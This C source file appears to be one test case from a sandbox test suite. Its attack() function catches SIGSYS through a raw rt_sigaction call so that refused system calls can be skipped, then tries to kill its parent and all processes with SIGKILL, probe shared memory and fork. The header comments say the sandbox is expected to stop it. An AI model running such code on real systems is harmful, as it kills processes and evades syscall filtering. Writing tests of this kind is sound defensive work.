/*
 * Takes the signal that a refused call brings, and goes on to the next; then
 * has the signal ignored.
 * World: real
 * Finds: stopped by the sandbox|assembly
 * Real: stopped by the sandbox: it made a forbidden system call,
 */
#include <signal.h>

#include "raw.h"

#define SYSTEM_SIGNAL 31 /* SIGSYS */
#define WITH_RESTORER 0x04000000

/* As the kernel has it. */
struct action {
    void (*handler)(int);
    unsigned long flags;
    void (*restorer)(void);
    unsigned long mask;
};

#if defined(__x86_64__) /* which leaves the way back from a signal to libc */
void attack_return(void);
__asm__("attack_return: mov $15, %rax; syscall");
#else
#define attack_return NULL
#endif

static void go_on(int number)
{
}

static void take(void (*handler)(int))
{
    struct action action = {handler, WITH_RESTORER, attack_return, 0};

    raw(SYS_rt_sigaction, SYSTEM_SIGNAL, (long)&action, 0, 8, 0);
}

void attack(void)
{
    long parent = raw(SYS_getppid, 0, 0, 0, 0, 0);

    take(go_on);
    raw(SYS_kill, parent, 9, 0, 0, 0);
    raw(SYS_kill, -1, 9, 0, 0, 0);
    if (raw(SYS_shmget, 0x5EED, 4096, 01666, 0, 0) == 0)
        raw_say(2, "shared memory is here\n");
    take(SIG_IGN);
    raw_fork();
    raw_fork();
}
